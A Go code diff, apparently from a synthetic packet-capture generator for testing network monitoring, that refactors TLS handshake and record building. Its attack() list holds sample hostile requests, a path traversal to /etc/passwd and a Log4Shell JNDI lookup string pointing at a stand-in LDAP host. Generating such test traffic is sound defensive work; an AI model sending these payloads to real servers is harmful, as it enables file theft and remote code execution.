@@ -52,7 +52,7 @@ func (g *generator) session(at time.Time) []source.Frame {
 	server := netip.AddrFrom4([4]byte{198, 18, byte(site / 250), byte(1 + site%250)}) // RFC 2544's range for benchmarks
 	name := fmt.Sprintf("%s.site%d.example.com", []string{"www", "static", "api", "video"}[site%4], site)
 	g.resolve(c, client, name, server)
-	if g.random.IntN(10) == 0 {
+	if g.random.IntN(10) == 0 { // one session in ten is plain HTTP
 		g.httpSession(c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 80)), name,
 			fmt.Sprintf("/news/%d.html", g.random.IntN(10_000)), browser)
 	} else {
@@ -103,16 +103,22 @@ func lengthPrefixed(parts ...[]byte) []byte {
 
 // hello returns a handshake record of TLS 1.3: a ClientHello (1) or a ServerHello (2).
 func (g *generator) hello(kind byte, suites []byte, extensions ...[]byte) []byte {
-	body := lengthPrefixed([]byte{3, 3}, g.randomBytes(32), []byte{32}, g.randomBytes(32), suites,
-		lengthPrefixed(extensions...))
-	return append([]byte{22, 3, 3}, lengthPrefixed([]byte{kind, 0}, body)...)
+	version := []byte{3, 3}
+	random := g.randomBytes(32)
+	sessionID := append([]byte{32}, g.randomBytes(32)...)
+	body := lengthPrefixed(version, random, sessionID, suites, lengthPrefixed(extensions...))
+	handshakeRecordHeader := []byte{22, 3, 3}
+	// A handshake message has a three-byte length, whose top byte is the zero after kind.
+	return append(handshakeRecordHeader, lengthPrefixed([]byte{kind, 0}, body)...)
 }
 
 // appDataRecords returns TLS application data records with n bytes of payload in total.
 func (g *generator) appDataRecords(n int) (records []byte) {
 	for ; n > 0; n -= recordBytes {
 		size := min(n, recordBytes)
-		records = append(binary.BigEndian.AppendUint16(append(records, 23, 3, 3), uint16(size)), g.randomBytes(size)...)
+		records = append(records, 23, 3, 3) // application data, version 3.3
+		records = binary.BigEndian.AppendUint16(records, uint16(size))
+		records = append(records, g.randomBytes(size)...)
 	}
 	return records
 }
@@ -171,8 +177,8 @@ func (g *generator) attack(c *packettest.Capture) {
 		{"/download?file=../../../../etc/passwd", browser},
 		{"/", "${jndi:ldap://203.0.113.9/a}"},
 	}
-	a, from := attacks[g.sessions/attackEvery%len(attacks)],
-		netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + g.random.IntN(250))})
+	a := attacks[g.sessions/attackEvery%len(attacks)]
+	from := netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + g.random.IntN(250))})
 	g.httpSession(c.TCP(g.ephemeralPort(from), netip.MustParseAddrPort("10.20.255.80:80")),
 		"portal.example.com", a.target, a.agent)
 }
